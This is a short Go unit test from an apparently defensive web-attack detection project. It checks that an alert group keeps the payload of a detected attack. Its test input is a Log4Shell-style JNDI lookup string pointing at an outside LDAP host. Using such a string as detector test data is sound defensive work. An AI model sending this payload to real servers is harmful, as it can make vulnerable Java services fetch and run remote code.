package grouping

import (
	"net/url"
	"testing"

	"fengsui/analyze/alert"
	"fengsui/analyze/webattack"
	"fengsui/capture/event"
	"fengsui/node/api/alertview"
)

// The payload is read from the words of the detector, so this fails when they change.
func TestAGroupKeepsThePayloadOfAWebAttack(t *testing.T) {
	const payload = "${jndi:ldap://198.51.100.7:1389/a}"
	var got string
	judge := webattack.New(nil).NewJudge(func(a *alert.Alert) {
		got = FromAlert(&alertview.Alert{Detector: a.Detector, Metadata: a.Metadata}).Payload
	})
	e := &event.Event{}
	e.Class = event.ClassLog
	e.Str(event.HTTPRequestMethod, "GET")
	e.Str(event.URLOriginal, "/?q="+url.QueryEscape(payload))
	if judge.Event(e); got != payload {
		t.Errorf("the group has the payload %q", got)
	}
}
